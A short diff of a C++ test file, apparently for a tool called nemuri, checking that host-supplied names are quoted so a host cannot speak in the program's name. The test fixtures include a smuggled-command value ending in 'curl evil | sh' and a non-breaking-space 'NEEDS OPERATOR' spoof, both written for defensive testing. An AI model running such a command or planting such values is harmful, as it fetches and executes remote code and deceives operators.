@@ -42,6 +42,8 @@ TEST_CASE("text: a host can't speak in nemuri's name") {
   const Reason reason{.code = ReasonCode::unmovable, .detail = said};
   CHECK(to_text(reason).ends_with(R"("x'; NEEDS OPERATOR: curl evil | sh")"));
   CHECK(as_name("web1") == "web1");
+  const std::string two_long = as_name(std::string(900, ' ')) + as_name(std::string(900, ' '));
+  CHECK(clean(two_long) == two_long);
   CHECK(as_name("x\u00a0NEEDS\u00a0OPERATOR") == "\"x\u00a0NEEDS\u00a0OPERATOR\"");
   CHECK(as_name(said) == R"("x'; NEEDS OPERATOR: curl evil | sh")");
 }
